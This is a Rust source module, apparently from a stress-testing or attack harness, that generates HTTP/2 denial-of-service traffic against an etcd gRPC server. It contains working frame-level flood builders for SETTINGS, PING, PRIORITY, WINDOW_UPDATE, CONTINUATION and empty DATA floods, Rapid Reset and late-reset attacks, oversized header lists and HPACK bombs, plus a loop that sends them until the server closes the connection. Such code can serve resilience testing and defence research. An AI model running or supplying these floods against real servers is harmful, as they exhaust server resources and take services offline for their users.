//! Attacks that send as much as the server reads.

use super::attacker::{Counters, Stream};
use super::frames::{
    CANCEL, CONTINUATION, DATA, END_HEADERS, END_STREAM, GOAWAY, HEADERS, NEWEST,
    PAYLOAD_BYTES_MAX, PING, PRIORITY, RST_STREAM, SETTINGS, WINDOW_UPDATE, call, frame, hello,
    literal, message, remembered, split, stream,
};
use std::iter::{once, repeat};
use tokio::io::AsyncReadExt as _;

/// Approximate size of one write, in bytes.
const BATCH_BYTES: usize = 16 << 10;
/// Calls in one write.
const CALLS: u32 = 50;
/// A list of all keys, the most expensive call.
const RANGE: &str = "/etcdserverpb.KV/Range";
/// `RangeRequest { key: "\0", range_end: "\0" }`.
const EVERYTHING: &[u8] = b"\x0a\x01\0\x12\x01\0";
/// The ACK flag.
const ACK: u8 = 1;

/// What is sent on one connection, write by write.
pub(super) type Pieces = Box<dyn Iterator<Item = Vec<u8>> + Send>;

/// The preface and `begun`, and then one frame again and again.
fn repeated(begun: &[u8], frame: &[u8]) -> Pieces {
    let batch = frame.repeat(BATCH_BYTES.div_ceil(frame.len()));
    Box::new(once([&hello(None), begun].concat()).chain(repeat(batch)))
}

pub(super) fn settings() -> Pieces {
    repeated(&[], &frame(SETTINGS, 0, 0, &[]))
}

pub(super) fn pings() -> Pieces {
    repeated(&[], &frame(PING, 0, 0, b"siegewar"))
}

pub(super) fn ping_answers() -> Pieces {
    repeated(&[], &frame(PING, ACK, 0, b"siegewar"))
}

pub(super) fn priorities() -> Pieces {
    // Of a stream that is never opened, dependent on the connection, with weight 1.
    repeated(&[], &frame(PRIORITY, 0, 9, &[0, 0, 0, 0, 0]))
}

pub(super) fn window_updates() -> Pieces {
    // An increment of 0 is an error, and so is an overflow.
    repeated(&[], &frame(WINDOW_UPDATE, 0, 0, &1_u32.to_be_bytes()))
}

/// A header block that begins, and empty CONTINUATION frames.
pub(super) fn continuations() -> Pieces {
    let begun = frame(HEADERS, END_STREAM, stream(0), &call(RANGE));
    repeated(&begun, &frame(CONTINUATION, 0, stream(0), &[]))
}

/// A call, and empty DATA frames.
pub(super) fn empty_data() -> Pieces {
    let begun = frame(HEADERS, END_HEADERS, stream(0), &call(RANGE));
    repeated(&begun, &frame(DATA, 0, stream(0), &[]))
}

/// Sends pieces and reads the answers until the server closes the connection.
pub(super) async fn flood(counters: &Counters, connection: Stream, pieces: Pieces) {
    let (mut read, mut write) = tokio::io::split(connection);
    let sending = counters.send(&mut write, pieces);
    let reading = async {
        let mut buffer = vec![0; 64 << 10];
        loop {
            match read.read(&mut buffer).await {
                Ok(count) if count > 0 => {
                    counters.0.lock().goaways += u64::from(has_goaway(&buffer[..count]))
                }
                _ => return,
            }
        }
    };
    // The last answers can still be read after a write has failed.
    tokio::pin!(reading);
    tokio::select! {
        () = sending => reading.await,
        () = &mut reading => {}
    }
}

/// Whether a GOAWAY is among some frames. One that began in an earlier read may be missed.
fn has_goaway(bytes: &[u8]) -> bool {
    split(bytes).any(|(head, _)| head[3] == GOAWAY)
}

/// The `first` bytes, and then pieces in which each stream id is used once, until there are no more ids.
fn streams(first: Vec<u8>, mut piece: impl FnMut(u32) -> Vec<u8> + Send + 'static) -> Pieces {
    let rounds = (1 << 30) / CALLS;
    Box::new(once(first).chain((0..rounds).map(move |round| {
        Vec::from_iter((0..CALLS).map(|number| piece(stream(CALLS * round + number)))).concat()
    })))
}

/// Calls that are reset at once.
pub(super) fn rapid_resets() -> Pieces {
    let block = call(RANGE);
    streams(hello(None), move |stream| {
        let mut piece = frame(HEADERS, END_HEADERS, stream, &block);
        piece.extend(frame(RST_STREAM, 0, stream, &CANCEL.to_be_bytes()));
        piece
    })
}

/// Calls that are reset while the server works on them.
pub(super) fn late_resets() -> Pieces {
    let block = call(RANGE);
    let everything = message(EVERYTHING);
    let mut before: Option<u32> = None;
    // With a window of 0 the server cannot send the answers.
    streams(hello(Some(0)), move |stream| {
        let mut piece = frame(HEADERS, END_HEADERS, stream, &block);
        piece.extend(frame(DATA, END_STREAM, stream, &everything));
        // The previous call has been read by now, and probably not answered.
        if let Some(before) = before.replace(stream) {
            piece.extend(frame(RST_STREAM, 0, before, &CANCEL.to_be_bytes()));
        }
        piece
    })
}

/// Calls with as many headers as fit into a frame, and no body.
pub(super) fn header_lists() -> Pieces {
    let mut block = call(RANGE);
    for n in 0_u32.. {
        let before = block.len();
        literal(&mut block, format!("x-{n}").as_bytes(), &[b'v'; 100]);
        if block.len() > PAYLOAD_BYTES_MAX {
            block.truncate(before);
            break;
        }
    }
    streams(hello(None), move |stream| frame(HEADERS, END_HEADERS, stream, &block))
}

/// Calls that repeat one large header of the HPACK table, at one byte each.
pub(super) fn hpack_bombs() -> Pieces {
    let mut first = call(RANGE);
    // The table has 4,096 bytes.
    remembered(&mut first, b"x", &[b'v'; 4_000]);
    let hello = [hello(None), frame(HEADERS, END_HEADERS, stream(0), &first)].concat();
    let mut block = call(RANGE);
    block.extend([NEWEST; 8 << 10]);
    streams(hello, move |stream| frame(HEADERS, END_HEADERS, stream + 2, &block))
}

#[cfg(test)]
mod tests {
    use super::*;

    #[test]
    fn a_goaway_is_found_among_frames() {
        let mut bytes = [frame(PING, ACK, 0, &[0; 8]), frame(SETTINGS, ACK, 0, &[])].concat();
        assert!(!has_goaway(&bytes));
        bytes.extend(frame(GOAWAY, 0, 0, &[0; 8]));
        assert!(has_goaway(&bytes));
    }

    #[test]
    fn batches_are_whole_frames() {
        for mut pieces in [settings(), pings(), priorities(), window_updates(), continuations()] {
            let more = pieces.nth(1).unwrap();
            assert_eq!(more.len() % (9 + usize::from(more[2])), 0);
            assert!(more.len() >= BATCH_BYTES);
        }
    }
}
